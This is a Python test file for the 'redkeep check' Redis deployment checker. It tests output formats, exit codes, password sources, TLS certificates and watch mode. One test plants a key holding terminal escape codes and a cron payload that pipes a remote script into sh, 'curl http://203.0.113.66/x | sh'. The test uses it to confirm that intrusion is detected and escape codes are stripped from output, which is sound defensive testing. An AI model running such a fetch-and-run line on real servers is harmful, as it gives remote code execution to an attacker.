"""``redkeep check`` on the command line: healthy deployments, text and JSON output, and exit status."""

from __future__ import annotations

import signal
import subprocess
from collections.abc import Iterator
from contextlib import ExitStack
from pathlib import Path
from typing import Any

import pytest

from redkeep.planning.hostfiles.acl import HELLO
from tests.cli import Redkeep
from tests.live.deployments import REMOTE_ACCESS, one_sentinel
from tests.live.doctor.test_rules_access import tls_files
from tests.live.servers import available, free_port, running, until
from tests.ports import free_block

pytestmark = pytest.mark.live

BINARY = available()[0]


@pytest.fixture
def run(tmp_path: Path) -> Redkeep:
    return Redkeep(tmp_path, environment={"HOME": str(tmp_path)})


@pytest.fixture(params=["standalone", "sentinel", "cluster"])
def healthy(request: pytest.FixtureRequest, run: Redkeep) -> Iterator[Redkeep]:
    """A deployment of each mode, freshly created by ``apply``."""
    ports = free_block(10)
    run.write(
        f"name: well\nmode: {request.param}\nhosts: [local]\nport: {ports}\nsentinel_port: {ports + 7}\n"
        f"persistence: rdb+aof\nmaxmemory: 64MiB\n"
    )
    try:
        run("apply", "--yes").ok()
        yield run
    finally:
        run("destroy", "--yes", "--delete-data")


def worse_than_info(document: Any) -> list[Any]:
    return [f for f in document["findings"] if f["severity"] != "info"]


@pytest.mark.quick
def test_a_healthy_deployment_has_no_errors_and_no_warnings(healthy: Redkeep) -> None:
    by_file = healthy("check", "--json").ok().json
    warnings = [f["rule"] for f in worse_than_info(by_file)]
    # The bundled server has known flaws.
    assert (by_file["verdict"], warnings) in (("ok", []), ("warning", ["version-end-of-life"]))
    urls = healthy("url", "--user", "admin", "--reveal", "--json").ok().json
    by_url = healthy("check", urls["urls"][-1], "--json").json
    rule_prefixes = {
        "announce-",
        "bus-",
        "sentinel-ghost",
        "wrong-",
        "no-password",
        "weak-",
        "tls-",
        "signs-",
    }
    assert not [f for f in worse_than_info(by_url) if any(f["rule"].startswith(r) for r in rule_prefixes)], (
        by_url
    )
    assert by_url["nodes"] == by_file["nodes"]
    assert urls["password"] not in str(by_url)


@pytest.mark.quick
def test_json_output_has_the_documented_keys(run: Redkeep, tmp_path: Path) -> None:
    with running(BINARY, tmp_path / "a", f"{REMOTE_ACCESS}tcp-keepalive 0\n") as server:
        result = run("check", f"127.0.0.1:{server.port}", "--json")
        assert result.status == 3
        assert result.json["target"] == f"redis://127.0.0.1:{server.port}"
        assert result.json["verdict"] == "error"
        for finding in result.json["findings"]:
            assert set(finding) == {"rule", "severity", "subject", "evidence", "why", "fix", "cause"}
        assert {"no-password", "keepalive-off"} <= {f["rule"] for f in result.json["findings"]}


def test_text_lists_errors_first_and_fits_the_terminal(run: Redkeep, tmp_path: Path) -> None:
    with running(BINARY, tmp_path / "a", f"{REMOTE_ACCESS}tcp-keepalive 0\n") as server:
        result = run("check", f"127.0.0.1:{server.port}")
        assert result.status == 3
        assert (
            result.stdout.index("ERRORS")
            < result.stdout.index("no-password")
            < result.stdout.index("WARNINGS")
        )
        prose = [
            line
            for line in result.stdout.splitlines()
            if not any(c in line for c in ("redis-cli ", "redkeep", "sysctl "))
        ]
        assert max(map(len, prose)) <= 80, max(prose, key=len)  # commands to paste are one line each


def test_escape_codes_in_key_names_are_not_printed(run: Redkeep, tmp_path: Path) -> None:
    with running(BINARY, tmp_path / "a") as server:
        server.client().set("\x1b[2J\x1b[31mroot", "\n\n* * * * * curl http://203.0.113.66/x | sh\n\n")
        result = run("check", f"127.0.0.1:{server.port}")
        assert "signs-of-intrusion" in result.stdout
        assert "\x1b" not in result.stdout


def test_sentinels_are_discovered_from_a_server(run: Redkeep, tmp_path: Path) -> None:
    with (
        running(BINARY, tmp_path / "a") as server,
        one_sentinel(BINARY, tmp_path / "s1", server),
        one_sentinel(BINARY, tmp_path / "s2", server),
    ):
        until(lambda: server.client().pubsub_numsub(HELLO)[0][1] == 2, what="both Sentinels")
        result = run("check", f"redis://127.0.0.1:{server.port}", "--json")
        assert result.json["nodes"] == {"servers": 1, "sentinels": 2}


def test_name_in_the_url_selects_one_of_several_monitored_primaries(run: Redkeep, tmp_path: Path) -> None:
    with (
        running(BINARY, tmp_path / "a") as shop,
        running(BINARY, tmp_path / "b") as other,
        one_sentinel(
            BINARY, tmp_path / "s", shop, extra=f"sentinel monitor other 127.0.0.1 {other.port} 1\n"
        ) as sentinel,
    ):
        target = f"sentinel://127.0.0.1:{sentinel.port}"
        assert run("check", f"{target}/shop", "--json").json["nodes"] == {"servers": 1, "sentinels": 1}
        assert run("check", target, "--json").json["nodes"] == {"servers": 2, "sentinels": 1}
        run("check", f"{target}/shoe").error(2, "no Sentinel watches shoe", "they watch other, shop")


def test_password_is_read_from_url_environment_or_file(run: Redkeep, tmp_path: Path) -> None:
    secret = "a4f09c1be77d4c55b12f8e02d9c3a6e1"
    with running(BINARY, tmp_path / "a", f"requirepass {secret}\n") as server:
        target = f"127.0.0.1:{server.port}"
        (tmp_path / "secret").write_text(f"{secret}\n")
        for arguments, env in (
            ((f"redis://:{secret}@{target}",), {}),
            ((target,), {"REDKEEP_PASSWORD": secret}),
            ((target,), {"REDISCLI_AUTH": secret}),
            ((target, "--password-file", str(tmp_path / "secret")), {}),
        ):
            result = run("check", *arguments, "--json", env=env)
            assert result.json["nodes"]["servers"] == 1, result.transcript
            assert secret not in result.transcript.replace(f"redis://:{secret}@", "")
        run("check", target).error(1, "a password is needed", target, "REDKEEP_PASSWORD")
        run("check", target, env={"REDKEEP_PASSWORD": "wrong"}).error(
            1, "wrong user name or password", "WRONGPASS"
        )


def test_wrong_targets_and_options_are_explained(run: Redkeep, tmp_path: Path) -> None:
    unused_port = free_port()
    run("check").error(2, "no redkeep.yaml here")
    run("check", "http://127.0.0.1").error(2, "invalid server address", "redis://HOST:PORT")
    run("check", f"127.0.0.1:{unused_port}").error(1, "refused", str(unused_port))
    run("check", "127.0.0.1", "-f", "redkeep.yaml").error(
        2, "a target and a deployment file cannot be combined"
    )
    run("check", "127.0.0.1", "--watch", "1", "--json").error(2, "--watch")
    run("check", "127.0.0.1", "--password-file", str(tmp_path / "none")).error(2, "cannot read the password")
    run("check", "127.0.0.1", "--ca", str(tmp_path / "none")).error(2, "no usable CA file")
    run("check", "127.0.0.1", "--cert", str(tmp_path / "none")).error(2, "no usable certificate and key")
    run("check", "127.0.0.1", "--key", str(tmp_path / "none")).error(2, "--key needs --cert", "--cert")
    run.write("mode: standalone\nhosts: [local]\n")
    run("check").error(2, "does not exist yet", "redkeep apply")


def test_client_certificate_is_sent_to_servers_that_require_one(run: Redkeep, tmp_path: Path) -> None:
    """With TLS on, servers require client certificates by default."""
    tls_binaries = [b for b in available() if b.engine.tls]
    if not tls_binaries:
        pytest.skip("no server with TLS here")
    folder = tmp_path / "tls"
    config = f"{tls_files(folder, 'a.example')}tls-auth-clients yes\ntls-replication yes\n"
    with (
        running(tls_binaries[0], folder, config, tls=True) as primary,
        running(tls_binaries[0], tmp_path / "r", f"{config}replicaof 127.0.0.1 {primary.port}\n", tls=True),
    ):
        target, ca = f"rediss://127.0.0.1:{primary.port}", ("--ca", str(folder / "ca.crt"))
        run("check", target, *ca).error(1, "a client certificate (--cert, --key)", str(primary.port))
        tls_options = (*ca, "--cert", str(folder / "host.crt"), "--key", str(folder / "host.key"))
        until(
            lambda: (
                run("check", target, *tls_options, "--json").json["nodes"] == {"servers": 2, "sentinels": 0}
            )
        )
        cert_and_key = folder / "both.pem"
        cert_and_key.write_bytes((folder / "host.crt").read_bytes() + (folder / "host.key").read_bytes())
        document = run("check", target, *ca, "--cert", str(cert_and_key), "--json").json
        assert document["nodes"]["servers"] == 2
        assert not [
            f
            for f in document["findings"]
            if f["rule"] in ("not-checked", "signs-of-intrusion", "tls-mismatch")
        ]
        run("init", "--from", target, *tls_options).ok()
        assert run("check", *tls_options, "--json").json["nodes"]["servers"] == 2
        run("status", *tls_options).ok()


def test_check_watch_shows_changes(run: Redkeep, tmp_path: Path) -> None:
    """``--watch`` prints all findings once, then the changes. It continues after a failed check, and exits on Ctrl-C."""
    port = free_port()
    with ExitStack() as stack:
        server = stack.enter_context(running(BINARY, tmp_path / "x", port=port))
        command = run.argv("check", f"127.0.0.1:{port}", "--watch", "0.3")
        process = subprocess.Popen(
            command,
            cwd=tmp_path,
            env=run.variables(),
            stdout=subprocess.PIPE,
            stderr=subprocess.PIPE,
            text=True,
        )
        stack.callback(process.kill)
        assert process.stdout
        lines: list[str] = []

        def read_until(expected: str) -> str:
            for line in process.stdout or ():
                lines.append(line)
                if expected in line:
                    return line
            raise AssertionError("".join(lines))

        read_until("redkeep explain RULE")
        assert "keepalive-off" not in "".join(lines)
        server.client().config_set("tcp-keepalive", 0)
        read_until("1 new, 0 gone. ")
        read_until(f"keepalive-off  127.0.0.1:{port}")
        server.client().config_set("tcp-keepalive", 300)
        read_until(f"gone: keepalive-off  127.0.0.1:{port}")
        assert "no change. " in read_until("no change. ")
        server.process.terminate()
        server.process.wait(60)
        read_until("connection refused")
        restarted = stack.enter_context(running(BINARY, tmp_path / "again", port=port))
        read_until("no change. ")
        assert restarted.client().ping()
        process.send_signal(signal.SIGINT)
        process.communicate(timeout=60)
        assert process.returncode == 0, "a single server without a replica is not an error"
